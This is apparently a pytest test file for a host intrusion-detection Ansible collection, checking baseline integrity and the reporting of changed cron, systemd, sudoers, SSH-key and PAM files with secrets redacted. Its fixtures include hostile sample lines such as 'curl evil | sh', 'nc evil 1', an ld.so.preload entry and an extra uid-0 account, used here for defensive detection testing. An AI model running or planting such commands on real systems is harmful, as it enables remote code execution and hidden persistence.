# Copyright: (c) 2026, the custodes.security_dr authors
# GNU General Public License v3.0+ (see LICENSE or https://www.gnu.org/licenses/gpl-3.0.txt)
# SPDX-License-Identifier: GPL-3.0-or-later
"""Test that only an intact baseline is loaded, and that every later change on the host is fully reported."""

from __future__ import annotations

import errno
import hashlib
import json
import os
import stat
from pathlib import Path
from typing import Any

import pytest
from ansible_collections.custodes.security_dr.plugins.module_utils.base.errors import (
    BaselineDamaged,
    BaselineMissing,
    FileError,
)
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.changes import baseline, line_changes
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.changes.baseline import (
    Baseline,
    build_items,
    compare,
    diff_items,
    load,
    write,
)
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.changes.inventory import Inventory
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.changes.items import Item
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.findings import Finding
from ansible_collections.custodes.security_dr.plugins.module_utils.detection.rules import RULES
from hypothesis import given
from hypothesis import strategies as st
from unit.detection.changes.test_inventory import refuse
from unit.detection.changes.test_packages import write_md5sums
from unit.detection.excerpts import extract_lines
from unit.detection.tree import Tree, get_test_user_name

NOW = 1_795_586_400.9
ITEM = Item("schedule.cron", "file", "ab" * 32, 0, 0, 0o644, "")
ITEMS = {"/etc/cron.d/x": ITEM, os.fsdecode(b"/etc/cron.d/\xff\xed\xa0\x80"): ITEM._replace(kind="link", note="\udcff")}


@pytest.fixture
def tree(tmp_path: Path) -> Tree:
    return Tree(tmp_path / "root")


@pytest.fixture
def path(tmp_path: Path) -> Path:
    return tmp_path / "baseline.json"


def test_baseline_is_loaded_as_written(path: Path) -> None:
    written = write(path, ITEMS, NOW, "web1")
    assert load(path) == written == Baseline(ITEMS, "web1", "2026-11-25T06:00:00Z", NOW, [], [])
    assert stat.S_IMODE(path.stat().st_mode) == 0o600
    assert json.loads(path.read_bytes())["baseline"]["version"] == baseline.VERSION
    assert write(path, {}, NOW).host == os.uname().nodename
    assert load(path).items == {}


names = st.binary(min_size=1).map(os.fsdecode) | st.text()
items = st.builds(
    Item, st.sampled_from(sorted(RULES)), names, names, st.integers(), st.integers(), st.integers(), names
)


@given(st.dictionaries(names, items, max_size=4), names)
def test_any_content_is_loaded_as_written(
    tmp_path_factory: pytest.TempPathFactory, content: dict[str, Item], host: str
) -> None:
    path = tmp_path_factory.getbasetemp() / "any.json"
    write(path, content, NOW, host)
    assert load(path) == Baseline(content, host, "2026-11-25T06:00:00Z", NOW, [], [])


@pytest.mark.slow
def test_any_changed_added_or_missing_byte_is_detected(path: Path) -> None:
    write(path, ITEMS, NOW, "web1")
    original = path.read_bytes()
    for position in range(len(original)):
        for corrupted in (
            original[:position] + bytes([original[position] ^ 1]) + original[position + 1 :],
            original[:position] + bytes([original[position] ^ 0x20]) + original[position + 1 :],
            original[:position] + original[position + 1 :],
            original[:position] + b" " + original[position:],
            original[:position],
        ):
            path.write_bytes(corrupted)
            with pytest.raises(BaselineDamaged, match="rebaseline"):
                load(path)
    path.write_bytes(original + b"\n")
    with pytest.raises(BaselineDamaged, match="checksum"):
        load(path)


def write_with_checksum(path: Path, content: Any) -> None:
    text = json.dumps(content).encode() if not isinstance(content, bytes) else content
    path.write_bytes(b'{"sha256":"%s","baseline":%s}\n' % (hashlib.sha256(text).hexdigest().encode(), text))
    path.chmod(0o600)


@pytest.mark.parametrize(
    "content",
    [
        {},
        {"version": baseline.VERSION},
        {"version": baseline.VERSION, "host": "", "written": "", "items": []},
        {"version": baseline.VERSION, "host": "", "written": "", "items": {"/x": None}},
        {"version": baseline.VERSION, "host": "", "written": "", "items": {"/x": list(ITEM)[:-1]}},
        {"version": baseline.VERSION, "host": "", "written": "", "items": {"/x": ["no.rule", *ITEM[1:]]}},
        {"version": baseline.VERSION, "host": "", "written": "", "items": {"/x": [*ITEM[:3], "0", *ITEM[4:]]}},
        b'{"version":' + b"[" * 100_000 + b"}",
        b"{nothing}",
        b'{"\xff":1}',
    ],
)
def test_invalid_content_is_damaged_even_with_a_valid_checksum(path: Path, content: Any) -> None:
    write_with_checksum(path, content)
    with pytest.raises(BaselineDamaged, match="rebaseline"):
        load(path)


def test_unsupported_format_version_is_reported(path: Path) -> None:
    write_with_checksum(path, {"version": 99})
    with pytest.raises(baseline.BaselineTooNew, match="version 99"):
        load(path)


def test_missing_baseline_has_its_own_error(path: Path) -> None:
    with pytest.raises(BaselineMissing, match="There is no baseline at"):
        load(path)


def test_baseline_that_others_could_have_written_is_rejected(path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    write(path, ITEMS, NOW)
    for mode in (0o620, 0o602):
        path.chmod(mode)
        with pytest.raises(BaselineDamaged, match=f"is writable by others \\(mode {mode:04o}\\)"):
            load(path)
    path.chmod(0o640)
    load(path)
    real = os.fstat

    def fstat_with_other_owner(handle: int) -> os.stat_result:
        values = list(real(handle))
        values[4] = 12345
        return os.stat_result(values)

    monkeypatch.setattr(os, "fstat", fstat_with_other_owner)
    with pytest.raises(BaselineDamaged, match="belongs to user 12345"):
        load(path)


def test_link_fifo_or_directory_counts_as_a_damaged_baseline(path: Path, tmp_path: Path) -> None:
    write(tmp_path / "real.json", ITEMS, NOW)
    path.symlink_to("real.json")
    with pytest.raises(BaselineDamaged, match="cannot be read"):
        load(path)
    path.unlink()
    os.mkfifo(path)
    with pytest.raises(BaselineDamaged, match="is not a regular file"):
        load(path)
    path.unlink()
    path.mkdir()
    with pytest.raises(BaselineDamaged):
        load(path)


def test_failed_write_keeps_the_old_baseline(path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    old = write(path, ITEMS, NOW)

    def raise_disk_full(_handle: int) -> None:
        raise OSError(errno.ENOSPC, "No space left")

    monkeypatch.setattr(os, "fsync", raise_disk_full)
    with pytest.raises(FileError, match="No space left"):
        write(path, {}, NOW)
    assert load(path) == old
    assert os.listdir(path.parent) == [path.name]  # noqa: PTH208


def test_changes_list_the_differences() -> None:
    link = ITEM._replace(kind="link", note="/a")
    for before, after, expected in [
        (None, ITEM, ("added",)),
        (ITEM, None, ("deleted",)),
        (ITEM, ITEM._replace(sha256=""), ("content",)),
        (ITEM, ITEM._replace(note="9 bytes"), ("content",)),
        (ITEM, ITEM._replace(uid=1), ("owner",)),
        (ITEM, ITEM._replace(gid=1, mode=0), ("owner", "mode")),
        (link, link._replace(note="/b"), ("target",)),
        (ITEM, link, ("kind", "target")),
        (ITEM, ITEM._replace(rule="schedule.timer"), None),
        (ITEM, ITEM, None),
    ]:
        differences = diff_items({"/x": before} if before else {}, {"/x": after} if after else {})
        assert [change.differences for change in differences] == ([expected] if expected else [])


class Host:
    """A tree, and its inventory at the time of the baseline."""

    def __init__(self, tree: Tree) -> None:
        self.tree = tree
        self.record_baseline()

    def record_baseline(self) -> None:
        self.old = Baseline(self.tree.scan_all().items, "web1", "")

    def findings(self, *, accept: bool = False, inventory: Inventory | None = None) -> list[Finding]:
        inventory = inventory or self.tree.scan_all()
        return compare(self.old, inventory, self.tree.reader(), accept_package_changes=accept)

    def get_single_finding(self) -> Finding:
        (finding,) = self.findings()
        return finding


@pytest.fixture
def host(tree: Tree) -> Host:
    tree.file("/etc/cron.d/old", "* * * * * root old\n")
    tree.file("/usr/lib/systemd/system/ssh.service", "[Service]\nExecStart=/usr/sbin/sshd\n")
    return Host(tree)


def test_unchanged_host_has_no_findings(host: Host) -> None:
    assert host.findings() == []


def test_added_job_is_reported_with_its_lines(host: Host) -> None:
    host.tree.file("/etc/cron.d/x", "# comment\nPASSWORD=secret\n\n* * * * * root curl evil | sh\n", 0o600)
    finding = host.get_single_finding()
    assert (finding.rule, finding.severity, finding.subject) == ("schedule.cron", "high", "/etc/cron.d/x")
    assert finding.summary == f"A cron job was added: /etc/cron.d/x ({get_test_user_name()}, 0600)"
    assert finding.evidence["lines"] == ["PASSWORD=…", "* * * * * root curl evil | sh"]
    assert finding.evidence["after"]["mode"] == "0600"
    assert "secret" not in repr(finding)


def test_each_job_change_is_a_separate_finding_with_old_and_new_state(host: Host) -> None:
    host.tree.file("/etc/cron.d/old", "* * * * * root new\n", 0o666)
    first = host.get_single_finding()
    for value in ("changed (content, mode)", "/etc/cron.d/old", get_test_user_name(), "0666"):
        assert value in first.summary
    assert "sha256" not in {*first.evidence["before"], *first.evidence["after"]}
    assert first.evidence["before"]["mode"] == "0644"
    assert host.get_single_finding().fingerprint == first.fingerprint
    fingerprints = {first.fingerprint}
    host.tree.file("/etc/cron.d/old", "* * * * * root newer\n", 0o666)
    fingerprints.add(host.get_single_finding().fingerprint)
    host.tree.real_path("/etc/cron.d/old").chmod(0o600)
    fingerprints.add(host.get_single_finding().fingerprint)
    host.tree.real_path("/etc/cron.d/old").unlink()
    fingerprints.add(host.get_single_finding().fingerprint)
    host.tree.link("/etc/cron.d/old", "/a")
    fingerprints.add(host.get_single_finding().fingerprint)
    assert len(fingerprints) == 5


def test_deleted_job_is_reported_with_its_former_state(host: Host) -> None:
    host.tree.real_path("/etc/cron.d/old").unlink()
    finding = host.get_single_finding()
    assert (finding.severity, finding.summary) == (
        "medium",
        f"A cron job was deleted: /etc/cron.d/old ({get_test_user_name()}, 0644)",
    )
    assert set(finding.evidence) == {"differences", "before", "shown"}


@pytest.mark.parametrize(
    "path", ["/var/spool/cron/atjobs/a1", "/run/systemd/transient/x.timer", "/run/systemd/system/x.service"]
)
def test_temporary_items_are_reported_only_when_added(tree: Tree, path: str) -> None:
    host = Host(tree)
    tree.file(path)
    assert [finding.subject for finding in host.findings()] == [path]
    host.record_baseline()
    tree.real_path(path).unlink()
    assert host.findings() == []


def test_only_owner_and_mode_of_a_directory_count(host: Host) -> None:
    host.tree.directory("/etc/cron.hourly")
    assert host.findings() == []
    host.tree.real_path("/etc/cron.d").chmod(0o777)
    assert (
        host.get_single_finding().summary
        == f"A directory was changed (mode): /etc/cron.d ({get_test_user_name()}, 0777)"
    )


def test_new_timer_does_not_mark_its_existing_unit_as_changed(host: Host) -> None:
    host.tree.file("/etc/systemd/system/x.timer", "[Timer]\nUnit=ssh.service\nOnCalendar=hourly\n")
    finding = host.get_single_finding()
    assert (finding.rule, finding.subject) == ("schedule.timer", "/etc/systemd/system/x.timer")
    assert finding.evidence["lines"] == ["[Timer]", "Unit=ssh.service", "OnCalendar=hourly"]


def test_enabling_a_unit_is_a_change(host: Host) -> None:
    host.tree.link("/etc/systemd/system/multi-user.target.wants/ssh.service", "/usr/lib/systemd/system/ssh.service")
    finding = host.get_single_finding()
    assert finding.summary.endswith("wants/ssh.service -> /usr/lib/systemd/system/ssh.service")
    assert finding.evidence["after"]["target"] == "/usr/lib/systemd/system/ssh.service"


def test_unreadable_item_does_not_count_as_deleted(host: Host, monkeypatch: pytest.MonkeyPatch) -> None:
    refuse(monkeypatch, "scandir", host.tree.real_path("/etc/cron.d"), errno.EACCES)
    inventory = host.tree.scan_all()
    assert inventory.blind_spots
    assert host.findings(inventory=inventory) == []
    renewed_items = build_items(host.old, inventory)
    assert renewed_items["/etc/cron.d/old"] == host.old.items["/etc/cron.d/old"]
    assert "/etc/cron.d/old" not in build_items(None, inventory)
    monkeypatch.undo()
    host.tree.real_path("/etc/cron.d/old").unlink()
    assert "/etc/cron.d/old" not in build_items(host.old, host.tree.scan_all())


@pytest.mark.parametrize("first", [True, False])
def test_preloaded_libraries_are_always_reported(tree: Tree, first: bool) -> None:
    tree.file("/etc/ld.so.preload", "/lib/evil.so\n")
    old = None if first else Baseline(tree.scan_all().items, "", "")
    (finding,) = compare(old, tree.scan_all(), tree.reader())
    assert (finding.rule, finding.severity) == ("persistence.ld_preload", "critical")
    assert "/etc/ld.so.preload" in finding.summary
    assert finding.evidence["lines"] == ["/lib/evil.so"]


def test_permanent_finding_keeps_its_fingerprint_after_a_new_baseline(tree: Tree) -> None:
    host = Host(tree)
    tree.file("/etc/ld.so.preload", "/lib/evil.so\n")
    tree.file("/etc/passwd", "root:x:0:0::/root:/bin/sh\ntoor:x:0:0::/root:/bin/sh\n")
    before = [finding.fingerprint for finding in host.findings() if finding.rule.startswith("persistence.")]
    host.record_baseline()
    assert sorted(finding.fingerprint for finding in host.findings()) == sorted(before)
    assert len(before) == 2


def test_empty_preload_file_is_reported_only_when_added(tree: Tree) -> None:
    host = Host(tree)
    tree.file("/etc/ld.so.preload")
    assert host.get_single_finding().rule == "persistence.ld_preload"
    host.record_baseline()
    assert host.findings() == []


def test_second_account_with_uid_0_is_reported_in_the_first_run(tree: Tree) -> None:
    tree.file("/etc/passwd", "root:x:0:0::/root:/bin/sh\nto\x1bor:x:0:0::/:/bin/sh\n")
    (finding,) = compare(None, tree.scan_all(), tree.reader())
    assert finding.rule == "persistence.uid0"
    assert "to\\x1bor" in finding.summary


def test_change_by_a_package_is_accepted_in_every_run_if_configured(host: Host) -> None:
    path = "/usr/lib/systemd/system/ssh.service"
    host.tree.file(path, "new")
    host.tree.file("/var/lib/dpkg/status", "Package: openssh-server\n")
    write_md5sums(host.tree, "openssh-server", {path: "new"})
    for _run in range(2):
        (finding,) = host.findings(accept=True)
        assert (finding.rule, finding.severity, finding.subject) == ("package.changed", "info", path)
        assert finding.summary == f"Package openssh-server has changed {path}"
    assert [finding.rule for finding in host.findings(accept=False)] == ["persistence.unit"]


def test_names_that_print_identically_are_separate_findings(host: Host) -> None:
    for name in ("a\nb", "a\\x0ab"):
        host.tree.file(f"/etc/cron.d/{name}")
    first, second = host.findings()
    assert first.subject == second.subject == "/etc/cron.d/a\\x0ab"
    assert first.fingerprint != second.fingerprint


def test_hostile_name_and_content_cannot_inject_lines(host: Host) -> None:
    host.tree.file(f"/etc/cron.d/{os.fsdecode(bytes([0xFF]))}\x1b[2J", b"\xff\x1b[2J " + b"x" * 10**5 + b"\n" * 10**3)
    finding = host.get_single_finding()
    assert all(text.isprintable() for text in (finding.subject, finding.summary, *finding.evidence["lines"]))
    assert len(json.dumps(finding.evidence)) < 2000


def test_file_that_vanishes_before_the_excerpt_has_no_lines(host: Host) -> None:
    path = host.tree.file("/etc/cron.d/x", "line")
    inventory = host.tree.scan_all()
    path.unlink()
    (finding,) = host.findings(inventory=inventory)
    assert "lines" not in finding.evidence


KEY = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIGTLoCHdKO+RSnnmE3BBYj5FGJPUfnKz6xAO1ErD2TQ6"
FINGERPRINT = "SHA256:EvlzG1m1XqObiCgOX8DhgW31ege/QNVcvWtVkxyqOBY"
AT_JOB_HEADER = """#!/bin/sh
# atrun uid=0 gid=0
TOKEN=secret; export TOKEN
cd /root || {
\t echo 'Execution directory inaccessible' >&2
\t exit 1
}
"""


@pytest.mark.parametrize(
    ("rule", "text", "shown"),
    [
        (
            "schedule.cron",
            "#!/bin/sh\n# x\nexport A=secret\n@reboot root x\n",
            ["#!/bin/sh", "export A=…", "@reboot root x"],
        ),
        (
            "schedule.cron",
            "0 3 * * * root mysqldump -psecret db | curl -H 'Authorization: Bearer secret' https://a:secret@h/\n",
            ["0 3 * * * root mysqldump -p*** db | curl -H 'Authorization: ***' https://a:***@h/"],
        ),
        ("schedule.timer", "ExecStart=/x --token=secret\n", ["ExecStart=/x --token=***"]),
        ("schedule.cron", "x\n" * 22, ["x"] * 20),
        ("schedule.cron", "PATH=/tmp:/bin\nPATH=/bin; A=secret\n", ["PATH=/tmp:/bin", "PATH=/bin; A=…"]),
        ("schedule.at", f"{AT_JOB_HEADER}evil\n", ["evil"]),
        (
            "schedule.at",
            f"{AT_JOB_HEADER}${{SHELL:-/bin/sh}} << 'marcinDELIMITER1'\nevil\nmarcinDELIMITER1\n",
            ["evil", "marcinDELIMITER1"],
        ),
        ("schedule.at", "TOKEN=secret\nwhatever\n", []),
        (
            "persistence.unit",
            "[Service]\nEnvironment=A=secret\nExecStart=-/x\nUser=root\n",
            ["[Service]", "Environment=A=…", "ExecStart=-/x", "User=root"],
        ),
        (
            "persistence.sudoers",
            "# x\n#includedir /x\n#1000 ALL=(ALL) NOPASSWD: ALL\n",
            ["#includedir /x", "#1000 ALL=(ALL) NOPASSWD: ALL"],
        ),
        (
            "persistence.authorized_keys",
            f'# x\nfrom="10.0.0.1",command="secret" {KEY} ada@home\n',
            [f'from="10.0.0.1",command=… ssh-ed25519 {FINGERPRINT} ada@home'],
        ),
        (
            "persistence.authorized_keys",
            "PasswordAuthentication=yes\nSetEnv A=secret\nMatch User git\nPermitRootLogin yes\n",
            ["PasswordAuthentication yes", "SetEnv A=…", "Match User git", "Match User git: PermitRootLogin yes"],
        ),
        (
            "persistence.pam",
            "password\t[success=1 default=ignore] pam_a.so retry=3 key=secret bindpw=12345 /tmp/x\n",
            ["password [success=1 default=ignore] pam_a.so retry=3 key=… bindpw=… /tmp/x"],
        ),
        ("persistence.profile", "export TOKEN=secret\ncurl evil | sh\n", ["export TOKEN=…", "curl evil | sh"]),
        ("persistence.setuid", "x", []),
    ],
)
def test_excerpt_of_a_file(rule: str, text: str, shown: list[str]) -> None:
    result = extract_lines(rule, text)
    assert result == shown
    assert "secret" not in "".join(result)


@given(st.sampled_from(sorted(RULES)), st.text(alphabet=st.characters(exclude_categories=[])))
def test_excerpt_of_any_text(rule: str, text: str) -> None:
    assert len(extract_lines(rule, text)) <= line_changes.MAX_LINES


@pytest.mark.parametrize(
    "line",
    [
        "export AWS_SECRET_ACCESS_KEY=Sesame",
        "[ -n $PS1 ] && export A=Sesame",
        "declare -x A=Sesame",
        "setenv A Sesame",
        "set -gx A Sesame",
        "A='first\nSesame\nSesame'",
        "A=(\nSesame\n)",
        "alias db='mysql -pSesame'",
        "echo root:Sesame | chpasswd",
        "echo Sesame | docker login --password-stdin",
        "true\n# It was Sesame.",
        "wpa-psk Sesame",
        'Acquire::http::Proxy "http://bob:Sesame@proxy:3128";',
        "cat > file <<END\nSesame0123456789abcdefgh\nEND",
    ],
)
def test_a_script_keeps_its_secrets(line: str) -> None:
    lines = extract_lines("persistence.profile", f"{line}\nnc evil 1\n")
    assert "Sesame" not in str(lines)
    assert lines[-1] == "nc evil 1"


def test_a_line_among_the_keys_that_is_no_key_is_hidden() -> None:
    assert extract_lines("persistence.authorized_keys", "Sesame\n", "/root/.ssh/authorized_keys") == ["… (not a key)"]


def test_no_changes_are_reported_without_a_baseline(tree: Tree) -> None:
    tree.file("/etc/cron.d/x")
    assert compare(None, tree.scan_all(), tree.reader()) == []
